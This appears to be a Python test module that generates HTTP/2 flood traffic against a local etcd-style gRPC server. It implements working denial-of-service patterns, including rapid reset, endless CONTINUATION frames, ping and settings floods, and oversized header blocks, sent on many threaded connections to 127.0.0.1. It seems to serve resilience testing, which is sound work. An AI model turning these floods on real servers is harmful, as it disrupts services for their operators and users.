"""HTTP/2 floods: few bytes that cost a server much work, without a login. Some are valid requests.

Each flood is an endless iterator of what one connection sends. `send` keeps connections busy with it, and opens a new
one whenever the server closes one.
"""

import contextlib
import socket
import threading
import time
from collections.abc import Callable, Iterator, Mapping
from itertools import count, islice
from typing import Final

from actcd.net.http2 import frames
from actcd.net.http2.frames import END_HEADERS, END_STREAM, PREFACE, frame
from actcd.net.http2.headers import encode_literal
from actcd.proto import rpc_pb2

AT_ONCE: Final = 100
"""Number of pieces that are joined before they are sent."""

_POST: Final = b"\x83\x86"
"""`:method: POST` and `:scheme: http`, from HPACK's static table."""
_INDEXED: Final = b"\x90"
"""`accept-encoding: gzip, deflate` in one byte."""
_CANCEL: Final = 8


def _call(method: str) -> bytes:
    fields = {":path": f"/etcdserverpb.{method}", ":authority": "localhost"}
    fields |= {"content-type": "application/grpc", "te": "trailers"}
    return _POST + b"".join(encode_literal(name.encode(), value.encode()) for name, value in fields.items())


_RANGE: Final = _call("KV/Range")


def _requests(method: str, message: bytes) -> Iterator[bytes]:
    block, body = _call(method), b"\0" + len(message).to_bytes(4, "big") + message
    for stream in count(1, 2):
        yield frame(frames.HEADERS, END_HEADERS, stream, block) + frame(frames.DATA, END_STREAM, stream, body)


def _ranges() -> Iterator[bytes]:
    return _requests("KV/Range", rpc_pb2.RangeRequest(key=b"a").SerializeToString())


def _puts() -> Iterator[bytes]:
    return _requests("KV/Put", rpc_pb2.PutRequest(key=b"flood", value=b"x" * 20).SerializeToString())


def _rapid_reset() -> Iterator[bytes]:
    for stream, request in zip(count(1, 2), _ranges(), strict=False):
        yield request + frames.reset_frame(stream, _CANCEL)


def _early_reset() -> Iterator[bytes]:
    for stream in count(1, 2):
        yield frame(frames.HEADERS, END_HEADERS, stream, _RANGE) + frames.reset_frame(stream, _CANCEL)


def _provoked_reset() -> Iterator[bytes]:
    for stream in count(1, 2):
        yield frame(frames.HEADERS, END_HEADERS, stream, _RANGE) + frames.window_update_frame(stream, 0)


def _repeat_in_header_block(piece: bytes) -> Iterator[bytes]:
    yield frame(frames.HEADERS, 0, 1, _RANGE)
    while True:
        yield frame(frames.CONTINUATION, 0, 1, piece)


def _repeat_in_call(piece: bytes) -> Iterator[bytes]:
    yield frame(frames.HEADERS, END_HEADERS, 1, _RANGE)
    while True:
        yield piece


def _blocks(*pieces: bytes) -> Iterator[bytes]:
    first, *rest = pieces
    for stream in count(1, 2):
        flags = END_STREAM if rest else END_STREAM | END_HEADERS
        more = [frame(frames.CONTINUATION, 0, stream, piece) for piece in rest[:-1]]
        last = [frame(frames.CONTINUATION, END_HEADERS, stream, piece) for piece in rest[-1:]]
        yield frame(frames.HEADERS, flags, stream, first) + b"".join([*more, *last])


_PACKED: Final = b"\x00\x01a\xff\x99\x74" + bytes(15_000)
"""A header field whose value is 15,000 bytes of Huffman codes."""

FLOODS: Final[Mapping[str, Callable[[], Iterator[bytes]]]] = {
    "valid ranges": _ranges,
    "valid puts": _puts,
    "ranges that are reset": _rapid_reset,
    "calls that are reset before they ask": _early_reset,
    "calls that must be reset": _provoked_reset,
    "a header block without end": lambda: _repeat_in_header_block(encode_literal(b"x-a", b"b" * 1000)),
    "empty continuations": lambda: _repeat_in_header_block(b""),
    "settings": lambda: _repeat_in_call(frames.settings_frame({frames.SETTINGS_INITIAL_WINDOW_SIZE: 65_535})),
    "pings": lambda: _repeat_in_call(frame(frames.PING, 0, 0, b"12345678")),
    "priorities": lambda: _repeat_in_call(frame(frames.PRIORITY, 0, 1, b"\0\0\0\0\x01")),
    "empty data": lambda: _repeat_in_call(frame(frames.DATA, 0, 1, b"")),
    "unknown frames": lambda: _repeat_in_call(frame(0x77, 0, 0, b"x" * 100)),
    "16,000 header fields": lambda: _blocks(_POST + _INDEXED * 16_000),
    "128,000 header fields": lambda: _blocks(_RANGE + _INDEXED * 16_000, *[_INDEXED * 16_000] * 7),
    "packed headers": lambda: _blocks(_RANGE + _PACKED),
    "large headers": lambda: _blocks(_RANGE + encode_literal(b"x", b"a" * 15_000)),
}


def send(port: int, name: str, seconds: float, connections: int = 1) -> None:
    """Send the flood *name* for *seconds*, on *connections* at once."""
    end_s = time.monotonic() + seconds
    threads = [threading.Thread(target=_keep_sending, args=(port, name, end_s)) for _ in range(connections)]
    for thread in threads:
        thread.start()
    for thread in threads:
        thread.join()


def _keep_sending(port: int, name: str, end_s: float) -> None:
    while time.monotonic() < end_s:
        with contextlib.suppress(OSError), socket.create_connection(("127.0.0.1", port), 10.0) as connection:
            connection.sendall(PREFACE + frames.settings_frame({}) + frames.SETTINGS_ACK)
            reader = threading.Thread(target=_read_all, args=(connection,))
            reader.start()
            try:
                _send_until(connection, FLOODS[name](), end_s)
            finally:
                with contextlib.suppress(OSError):
                    connection.shutdown(socket.SHUT_RDWR)
                reader.join()


def _send_until(connection: socket.socket, pieces: Iterator[bytes], end_s: float) -> None:
    while time.monotonic() < end_s:
        data = memoryview(b"".join(islice(pieces, AT_ONCE)))
        while data and time.monotonic() < end_s:
            data = data[connection.send(data[: 1 << 16]) :]


def _read_all(connection: socket.socket) -> None:
    with contextlib.suppress(OSError):
        while connection.recv(1 << 18):
            pass
        connection.shutdown(socket.SHUT_RDWR)  # the server has closed the connection, so stop sending, too
